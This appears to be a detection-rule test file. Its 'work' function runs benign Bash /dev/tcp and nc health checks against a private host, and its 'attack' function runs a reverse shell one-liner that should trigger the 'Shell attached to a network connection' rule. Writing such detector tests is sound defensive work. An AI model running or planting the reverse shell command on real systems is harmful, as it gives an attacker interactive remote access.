# A health check probes a remote port and fetches a page using Bash's /dev/tcp redirections.
tolerated=Warning

work() {
  (echo -n >/dev/tcp/10.77.0.1/80)
  timeout 5 bash -c '</dev/tcp/10.77.0.1/80'
  timeout 5 bash -c 'cat </dev/null >/dev/tcp/10.77.0.1/80'
  bash -c 'exec 3<>/dev/tcp/10.77.0.1/80; printf "GET / HTTP/1.0\r\n\r\n" >&3; head -n 1 <&3' | grep 200
  nc -z 10.77.0.1 80
}

expected_rules=('Shell attached to a network connection')
attack() { timeout 2 bash -c 'bash -i >&/dev/tcp/10.77.0.1/80 0>&1'; }
